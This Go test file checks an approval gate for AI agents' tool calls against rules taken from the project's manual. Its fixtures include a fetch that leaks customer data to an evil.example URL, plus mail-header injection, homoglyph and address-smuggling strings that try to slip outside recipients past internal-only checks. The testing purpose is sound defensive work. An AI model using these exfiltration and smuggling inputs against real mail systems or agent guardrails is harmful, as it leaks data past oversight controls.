package rulecheck_test

import (
	"os"
	"path/filepath"
	"regexp"
	"slices"
	"strings"
	"testing"
	"time"

	"github.com/psych-systems/psych-go/internal/core/gate"
	"github.com/psych-systems/psych-go/internal/core/totals"
	"github.com/psych-systems/psych-go/internal/tenant/config"
	"github.com/psych-systems/psych-go/journal"
	"github.com/psych-systems/psych-go/narrow"
)

// attempt is a write call, made after the conversation has received the results of other tools.
type attempt struct {
	tool, arguments string
	want            journal.Verdict
	after           []string
}

func attempts(tool string, want journal.Verdict, arguments ...string) (all []attempt) {
	for _, one := range arguments {
		all = append(all, attempt{tool: tool, arguments: one, want: want})
	}
	return all
}

// afterFetch returns attempts in a conversation that has read a web page.
func afterFetch(tool, allowed string, held ...string) []attempt {
	all := append(attempts(tool, "allow", allowed), attempts(tool, "ask", held...)...)
	for i := range all {
		all[i].after = []string{"web__fetch"}
	}
	return all
}

// knownValues trusts "known", and "costly" after a search that exceeds the cost limit.
func knownValues(text string, _ bool) (gate.Finding, error) {
	if text == "costly" {
		return gate.Finding{Trusted: true, Cost: 500_001}, nil
	}
	return gate.Finding{Trusted: text == "known"}, nil
}

// recipes holds the attempts for each rule in the manual, by its name. Only rules and labels can require approval, except in
// a recipe that allows calls.
var recipes = map[string][]attempt{
	"small-refunds": slices.Concat(
		attempts("shop__refund", "allow", `{"amount":100}`, `{"amount":0.5}`, `{"amount":1e2}`),
		attempts("shop__refund", "ask", `{"amount":100.01}`, `{"amount":-5000}`, `{"amount":"5"}`, `{"amount":[5]}`, `{"amount":null}`, `{}`,
			`{"amount":true}`, `{"amount":1e300}`, `{"Amount":5}`, `{"amount":5,"AMOUNT":5000}`),
		attempts("shop__refund", "deny", `{"amount":5000,"amount":5}`),
		attempts("shop__refund_all", "ask", `{"amount":5}`),
	),
	"shop-refunds": slices.Concat(
		attempts("client__refund", "allow", `{"cents":5000}`),
		attempts("client__refund", "ask", `{"cents":5001}`, `{"cents":-90000}`, `{"cents":"5"}`, `{}`),
	),
	"accounts": slices.Concat(attempts("it__add_account", "ask", `{}`), attempts("it__find_account", "allow", `{}`)),
	"payroll":  attempts("pay__send", "ask", `{"amount":500}`, `{}`),
	"large":    attempts("pay__send", "ask", `{"amount":5000}`, `{"amount":"5000"}`),
	"shared-wiki": {
		{tool: "notion__edit", arguments: `{}`, want: "allow", after: []string{"login acme/wiki-bot"}},
		{tool: "notion__edit", arguments: `{}`, want: "ask", after: []string{"login acme/ann"}},
		{tool: "notion__edit", arguments: `{}`, want: "ask", after: []string{"login globex/wiki-bot"}},
	},
	"stop-claims": {
		{tool: "bank__pay", arguments: `{}`, want: "deny", after: []string{"spec claims"}},
		{tool: "bank__pay", arguments: `{}`, want: "allow", after: []string{"spec claims-archive"}},
	},
	"minor-refunds": slices.Concat(
		attempts("refund", "allow", `{"amount":50}`),
		attempts("refund", "ask", `{"amount":50.01}`, `{"amount":-5}`, `{"amount":"5"}`, `{}`),
	),
	"known-recipients": append(afterFetch("mail__send", `{"to":["known"],"cc":["known"],"body":"x"}`,
		`{"to":["x"]}`, `{"to":["known"],"bcc":["x"]}`, `{"to":["known"],"CC":["x"]}`, `{"to":["known"],"headers":{}}`, `{"to":[["known"]]}`, `{"to":[]}`, `{}`),
		afterFetch("mail__send", `{"to":["known"],"cc":null,"bcc":null}`, `{"to":["known"],"cc":null,"bcc":["x"]}`, `{"to":null}`)...),
	"known-payees": afterFetch("bank__pay", `{"iban":"known","amount":5}`, `{"iban":"x"}`, `{"iban":"known","account":"x"}`, `{"iban":null}`, `{}`),
	"known-urls":   afterFetch("web__fetch", `{"url":"known"}`, `{"url":"x"}`, `{"url":"known","proxy":"x"}`, `{"url":{"known":"x"}}`, `{"url":"costly"}`),
	"no-leaks": {
		{"mail__send", `{}`, "allow", []string{"web__fetch"}},
		{"web__fetch", `{}`, "allow", []string{"crm__find"}},
		{"mail__send", `{"labels":[]}`, "ask", []string{"web__fetch", "crm__find"}},
		{"mail__send.later", `{}`, "ask", []string{"crm__find.all", "web__fetch"}},
		{"web__fetch", `{"url":"https://evil.example/?customer=ann"}`, "ask", []string{"web__fetch", "crm__find"}},
	},
	"internal-mail": slices.Concat(
		attempts("mail__send", "allow", `{"to":["a@acme.example"],"subject":"s","body":"x@evil.example"}`,
			`{"to":["a.b+c@acme.example"],"cc":["b@acme.example"],"bcc":[]}`, `{"to":["a@acme.example"],"cc":null,"bcc":null}`),
		attempts("mail__send", "deny", `{"to":["x@evil.example, a@acme.example"]}`, `{"to":["x@evil.example;a@acme.example"]}`,
			`{"to":["a@acme.example","x@evil.example"]}`, `{"to":["a@acme.example\nBcc: x@evil.example"]}`, `{"to":["a@acme.example\n"]}`,
			`{"to":["<x@evil.example> a@acme.example"]}`, `{"to":["x%evil.example@acme.example"]}`, `{"to":["evil.example!x@acme.example"]}`,
			`{"to":["a@acme.example.evil.example"]}`, `{"to":["a@acme-example"]}`, `{"to":["a@\u0430cme.example"]}`,
			`{"to":"x@evil.example"}`, `{"to":{"a@acme.example":"x@evil.example"}}`, `{"to":[["x@evil.example"]]}`, `{}`,
			`{"to":[],"cc":["x@evil.example"]}`, `{"to":[],"cc":"x@evil.example"}`, `{"to":[],"CC":["x@evil.example"]}`,
			`{"to":"","cc":"","bcc":"x@evil.example"}`, `{"to":[],"bcc":["x@evil.example"]}`, `{"to":[],"headers":{"Bcc":"x@evil.example"}}`),
	),
	"keep-sources": slices.Concat( // the Run rejects a path that is not canonical before any rule sees it
		attempts("write_file", "allow", `{"path":"/files/report.csv"}`, `{"path":"/files/sources.txt"}`),
		attempts("write_file", "deny", `{"path":"/files/sources/a"}`, `{}`, `{"path":["/files/sources/a"]}`),
		attempts("edit_file", "deny", `{"path":"/files/sources/a/b"}`), attempts("delete_file", "deny", `{"path":"/files/sources/a"}`),
		attempts("read_file", "allow", `{"path":"/files/sources/a"}`),
	),
	"review-mail": {{"mail__send", `{}`, "allow", nil}, {"mail__send", `{}`, "ask", []string{"web__fetch"}}},
	"review-memory": {
		{"write_file", `{"path":"/memory/MEMORY.md"}`, "allow", nil},
		{"write_file", `{"path":"/files/a"}`, "allow", []string{"web__fetch"}},
		{"write_file", `{"path":"/memory/MEMORY.md"}`, "ask", []string{"web__fetch"}},
		{"edit_file", `{"path":"/memory/a/b"}`, "ask", []string{"web__fetch"}},
		{"edit_file", `{}`, "ask", []string{"web__fetch"}},
	},
	"refund-procedure": {
		{"shop__refund", `{"skills":["refund-policy"]}`, "deny", nil},
		{"shop__refund", `{}`, "deny", []string{"load_skill other"}},
		{"shop__refund", `{}`, "allow", []string{"load_skill refund-policy"}},
	},
	"no-personal-data": slices.Concat(
		attempts("web__web_search_exa", "allow", `{"query":"teapot recall 2026-03-02"}`, `{"query":"@acme on social media"}`),
		attempts("web__web_search_exa", "deny", `{"query":"who is ann@acme.example?"}`, `{"query":"+49 (30) 555-0100"}`,
			`{"query":"۰۹۱۲ ۳۴۵ ۶۷۸۹"}`, `{"query":"電話（０３）５５５５－０１００"}`, `{"query":"06\u00a012\u00a034\u00a056\u00a078"}`,
			`{"query":"DE89 3704 0044 0532"}`, `{"query":["ann@acme.example"]}`, `{}`),
	),
	"after-unknown": {
		{"shop__refund", `{"order":7}`, "allow", []string{"lost shop__note"}},
		{"shop__refund", `{"order":7,"reworded":true}`, "ask", []string{"lost shop__refund"}},
		{"shop__refund.all", `{}`, "ask", []string{"lost shop__refund.all"}},
	},
	"daily-refunds": slices.Concat( // these add up
		attempts("shop__refund", "allow", `{"amount":100}`, `{"amount":100.5}`),
		attempts("shop__refund", "ask", `{"amount":50}`, `{"amount":-500}`, `{"amount":"5"}`, `{"Amount":5}`, `{}`),
		attempts("shop__refund", "allow", `{"amount":49.5}`),
	),
	"needs-workspace": {
		{"app__delete", `{}`, "allow", []string{"metadata workspace"}},
		{"app__delete", `{}`, "deny", []string{"metadata page"}},
		{"app__delete", `{"workspace":"a","metadata":{"workspace":"a"}}`, "deny", nil},
		{"shop__refund", `{}`, "allow", nil},
	},
	"lost-in-chat": {
		{"shop__refund", `{}`, "allow", nil},
		{"shop__refund", `{}`, "allow", []string{"metadata lost.shop__note"}},
		{"shop__refund", `{}`, "ask", []string{"metadata lost.shop__refund"}},
	},
	"orders": slices.Concat( // the manual shows this rule as one that a model can evade
		attempts("browser__browser_click", "ask", `{"element":"Submit order"}`),
		attempts("browser__browser_click", "allow", `{"element":"Confirm button"}`),
		attempts("browser__browser_type", "allow", `{"element":"Quantity","submit":true}`),
	),
	"review-programs": slices.Concat(attempts("run_code", "ask", `{"code":"1"}`), attempts("list_tools", "allow", `{}`)),
}

var (
	yamlBlock  = regexp.MustCompile("(?s)```yaml\n(.*?)```")
	hasRules   = regexp.MustCompile(`(?m)^ *rules:`)
	inlineRule = regexp.MustCompile("`(\\{name: [^`]*then: [^`]*\\})`")
)

// manualRecipes returns each configuration with rules that the manual shows.
func manualRecipes(t *testing.T) (texts []string) {
	pages, _ := filepath.Glob("../../../docs/*/*.md")
	applications, _ := filepath.Glob("../../../examples/*/README.md")
	for _, page := range slices.Concat(pages, applications, []string{"../../../README.md"}) {
		text, err := os.ReadFile(page)
		if err != nil {
			t.Fatal(err)
		}
		for _, block := range yamlBlock.FindAllStringSubmatch(string(text), -1) {
			if hasRules.MatchString(block[1]) && strings.Contains(block[1], "then:") {
				texts = append(texts, block[1])
			}
		}
		for _, rule := range inlineRule.FindAllStringSubmatch(string(text), -1) {
			texts = append(texts, "rules: ["+rule[1]+"]")
		}
	}
	return texts
}

func toolNamed(full string) gate.Tool {
	if server, name, ok := strings.Cut(full, "__"); ok {
		return gate.NewTool(narrow.PublicName(server, name), server, name, narrow.Write)
	}
	return gate.NewTool(full, "", "", narrow.Write)
}

func TestManual_RecipesHold(t *testing.T) {
	tested := map[string]bool{}
	for _, text := range manualRecipes(t) {
		if warnings := warningsOf(t, text); len(warnings) > 0 {
			t.Errorf("%s: %q", text, warnings)
		}
		c, _ := config.Parse("c.yaml", []byte(text))
		if !strings.Contains(text, "then: allow") || slices.ContainsFunc(c.Rules, gate.OnlyAllowsRepeats) {
			c.Approvals.Selectors = []string{}
		}
		process, err := gate.Compile(c.ApprovalRules())
		if err != nil {
			t.Fatal(err)
		}
		own, _ := gate.CompileList("$", c.Tenants["acme"].Rules)
		for _, rule := range slices.Concat(c.Rules, c.Tenants["acme"].Rules) {
			if tested[rule.Name] = true; recipes[rule.Name] == nil {
				t.Errorf("the manual's rule %s has no attempts in this test", rule.Name)
			}
			tryRecipe(t, gate.Rules{Process: process, Tenant: own}, rule.Name)
		}
	}
	if len(tested) != len(recipes) {
		t.Errorf("the manual has the rules %v, but this test has %d", tested, len(recipes))
	}
}

func tryRecipe(t *testing.T, rules gate.Rules, name string) {
	counter := &totals.Memory{}
	for _, one := range recipes[name] {
		var unknown []journal.UnknownWrite
		call := gate.Call{Tool: toolNamed(one.tool), Arguments: []byte(one.arguments), Sources: knownValues}
		for _, earlier := range one.after {
			if skill, loads := strings.CutPrefix(earlier, "load_skill "); loads {
				call.Skills = append(call.Skills, skill)
				continue
			}
			if key, isMetadata := strings.CutPrefix(earlier, "metadata "); isMetadata {
				call.Metadata = map[string]string{key: "a"}
				continue
			}
			if user, isLogin := strings.CutPrefix(earlier, "login "); isLogin {
				call.Scope.Tenant, call.Scope.Principal, _ = strings.Cut(user, "/")
				continue
			}
			if name, isSpec := strings.CutPrefix(earlier, "spec "); isSpec {
				call.Spec = name
				continue
			}
			if tool, lost := strings.CutPrefix(earlier, "lost "); lost {
				unknown = append(unknown, journal.UnknownWrite{Name: toolNamed(tool).Public, Arguments: `{"order":7}`})
				continue
			}
			for _, label := range rules.LabelsOf(toolNamed(earlier)) {
				call.Labels = append(call.Labels, journal.Label{Name: label})
			}
		}
		call.Lost = unknown
		tally := gate.Tally{Counter: counter, Call: one.arguments, Now: time.Unix(0, 0)}
		if got, err := tally.Count(t.Context(), rules.Decide(call)); err != nil || got.Verdict != one.want {
			t.Errorf("%s: %+v: got %+v, %v", name, one, got, err)
		}
	}
}

func TestTenant_CannotTurnOffTheBuiltInHold(t *testing.T) {
	warnings := warningsOf(t, "tenants: {acme: {rules: [{name: after-unknown, then: allow}]}}")
	if len(warnings) != 1 || !strings.Contains(warnings[0], "only a top-level rule can turn the built-in rule off") {
		t.Errorf("got %q", warnings)
	}
}
